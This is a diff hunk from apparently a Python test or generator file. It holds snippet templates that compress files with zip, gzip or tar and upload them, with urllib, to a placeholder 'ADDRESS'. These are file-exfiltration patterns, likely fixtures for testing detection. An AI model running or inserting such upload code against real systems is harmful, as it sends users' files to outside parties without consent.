@@ -17,7 +17,7 @@ PYTHON = """
         urllib.request.urlopen("ADDRESS", data).read()
 """
 PYTHON_FILES = {
-    "zip": "with zipfile.ZipFile(out, 'w') as z: z.writestr('a', 'a'); z.writestr('b', 'b')\nupload(out.getvalue())",
+    "zip": "with zipfile.ZipFile(out, 'w') as z: z.writestr('a', 'a')\nupload(out.getvalue())",
     "gzip": "upload(gzip.compress(b'a'))",
     "tar": "with tarfile.open(fileobj=out, mode='w:gz') as t: t.add(files, 'files')\nupload(out.getvalue())",
     "temporary": """
